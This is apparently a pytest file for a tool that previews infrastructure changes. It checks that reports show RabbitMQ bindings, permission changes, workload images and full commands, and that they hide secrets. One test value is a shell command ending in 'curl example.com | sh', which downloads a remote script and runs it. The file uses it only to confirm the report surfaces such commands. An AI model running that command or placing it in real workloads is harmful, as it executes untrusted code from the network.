"""Tests that a report shows the substance of each edit, whatever its verdict."""

import json
from pathlib import Path
from typing import Any

import pytest

from eco2._cli.preview.report import summarize_files
from eco2._engine.events import Events
from eco2._engine.markers import SECRET, SPECIAL, UNKNOWN
from tests.common.cli.routine_changes import CELERY_APP, DEPLOYMENT, QUEUE, below, lenient_broker, reading, same
from tests.common.cli.steps import nest, pod, report_of, step

LONG_COMMAND = ["sh", "-c", f"{'true; ' * 50}curl example.com | sh"]
VARIABLES = [{"name": f"VARIABLE_{number}", "value": "1"} for number in range(50)]


@pytest.mark.parametrize("operation", ["create", "delete"])
def test_binding_shows_its_source_key_and_destination(operation: str) -> None:
    inputs = {"spec": {"source": "events", "routingKey": "#", "destination": "audit"}}
    binding = step(operation, "rabbitmq.com/v1beta1:Binding", **{"new" if operation == "create" else "old": inputs})
    text = report_of(step("create", QUEUE, new=nest("spec.name", "audit")), binding).text()
    assert '{destination: "audit", routingKey: "#", source: "events"}' in text


def test_routine_permission_shows_what_it_gains_and_loses() -> None:
    queues = (same(QUEUE, nest("spec.name", name), name) for name in "abc")
    text = report_of(lenient_broker(), *below(CELERY_APP, *queues, reading("worker", ["a"], ["b", "c"]))).text()
    assert text.startswith("OK")
    assert "to read (b), (c)" in text
    assert "no longer allows worker in the vhost null to read (a)" in text


@pytest.mark.parametrize(
    ("kind", "fields"),
    [(DEPLOYMENT, {}), ("apps/v1:StatefulSet", {}), (DEPLOYMENT, {"securityContext": {"privileged": True}})],
)
def test_new_workload_shows_its_image_and_whole_command(kind: str, fields: dict[str, Any]) -> None:
    text = report_of(step("create", kind, new=pod(env=VARIABLES, command=LONG_COMMAND, image="a:1", **fields))).text()
    assert 'image: "a:1"' in text
    assert "curl example.com | sh" in text


@pytest.mark.parametrize(
    "old", [{}, {"env": [item | {"value": "0"} for item in VARIABLES], "command": ["a", "b", "c"]}]
)
def test_last_of_many_edits_is_shown(old: dict[str, Any]) -> None:
    new = pod(env=[*VARIABLES, {"name": "DEBUG", "value": "true"}], command=LONG_COMMAND)
    text = report_of(step("update", DEPLOYMENT, pod(**old), new)).text()
    assert "DEBUG" in text
    assert "curl example.com | sh" in text


def test_whole_command_hides_its_secret() -> None:
    new = pod(command=["app", "--db=postgres://app:hunter2-secret@db/shop"])
    assert "hunter2" not in report_of(step("create", DEPLOYMENT, new=new)).text()


def test_changed_schema_is_one_line() -> None:
    old, new = (nest("spec.versions", [{"name": "v1", "schema": dict.fromkeys("abc", text)}]) for text in "ab")
    text = report_of(step("update", "apiextensions.k8s.io/v1:CustomResourceDefinition", old, new)).text()
    assert text.endswith("shop/x\n    changes its schema\n")


def test_many_files_are_counted() -> None:
    files = [Path("policies", name) for name in ("a.py", "rules/b.py", "rules/c.py", "rules/d.py")]
    assert summarize_files(files[:1]) == ["policies/a.py"]
    assert summarize_files(files) == ["4 files in policies, policies/rules"]


def read_titles(*objects: tuple[str, str, dict[str, object]]) -> list[str]:
    """Takes a kind, a Kubernetes name and a spec for each object, and passes them through an event log."""
    events = Events()
    for kind, name, spec in objects:
        created = step("create", f"rabbitmq.com/v1beta1:{kind}", new={"spec": spec}, name=name)
        metadata = {"op": "create", "urn": created.urn, "type": created.type, "new": {"inputs": created.new}}
        events.feed(json.dumps({"resourcePreEvent": {"metadata": metadata}}).encode() + b"\n")
    return [step.title for step in events.steps.values()]


def test_titles_have_the_names_on_the_broker() -> None:
    assert read_titles(
        ("Queue", "scan-webhook", {"name": "scan.webhook"}),
        ("Binding", "scan-direct-1a2b", {"source": "scan.direct", "destination": "scan.webhook"}),
        ("Vhost", "default", {"name": "/"}),
    ) == ["Queue scan.webhook", "Binding scan.direct->scan.webhook", "Vhost /"]


def test_titles_tell_queues_of_the_same_name_apart() -> None:
    queues = (("Queue", f"{vhost}-celery", {"name": "celery", "vhost": vhost}) for vhost in ("blog", "mail"))
    assert read_titles(*queues) == ["Queue celery (shop/blog-celery)", "Queue celery (shop/mail-celery)"]


@pytest.mark.parametrize("name", [UNKNOWN, {SPECIAL: SECRET}])
def test_title_has_the_kubernetes_name_if_the_other_is_hidden(name: object) -> None:
    assert read_titles(("Queue", "orders", {"name": name})) == ["Queue shop/orders"]
